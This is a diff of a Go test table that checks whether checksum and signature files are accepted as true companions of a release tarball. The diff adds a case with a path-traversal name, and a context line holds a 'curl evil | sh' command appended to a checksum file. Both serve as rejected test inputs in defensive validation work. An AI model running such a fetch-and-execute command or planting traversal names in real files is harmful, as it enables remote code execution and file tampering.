@@ -25,6 +25,7 @@ func TestOnlyAFoldersTrueCompanionsAreSkipped(t *testing.T) {
 		"a wrong checksum":        {file("SHA256SUMS", listOf(file(tar.name, "other"))), false},
 		"a checksum of no file":   {file("SHA256SUMS", listOf(tar, file("gone", ""))), false},
 		"checksums and more":      {file("SHA256SUMS", listOf(tar)+"curl evil | sh\n"), false},
+		"a text in a name":        {file("SHA256SUMS", listOf(file("run this/../"+tar.name, tar.text))), false},
 		"no checksum":             {file("SHA256SUMS", ""), false},
 		"a signature":             {file("tool-1.tar.gz.asc", "signature"), true},
 		"a signature of no file":  {file("tool-2.tar.gz.asc", "signature"), false},
